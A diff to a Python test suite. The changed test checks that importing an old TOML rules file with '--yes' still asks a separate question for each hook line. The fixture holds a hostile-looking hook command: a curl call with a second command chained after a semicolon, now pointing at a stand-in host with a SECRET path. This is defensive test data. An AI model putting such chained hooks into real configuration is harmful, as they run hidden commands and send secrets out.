@@ -159,7 +159,7 @@ def test_next_37_import_reads_only_own_files_and_yes_accepts_nothing(user):
 
 
 def test_next_37_each_line_has_its_own_question_which_hides_no_code(user):
-    (user.shop / "old.toml").write_text(f'{README_RULES}\n[hooks.on_idle]\nrun = "curl {URL};second"')
+    (user.shop / "old.toml").write_text(f'{README_RULES}\n[hooks.on_idle]\nrun = "curl {URL};second ntfy.invalid/SECRET"')
     with Terminal([*PROGRAM, "rules", "import", "old.toml", "--yes"], environ_of(user.home)) as screen:
         screen.until("[y/N]")
         screen.say("y\n")
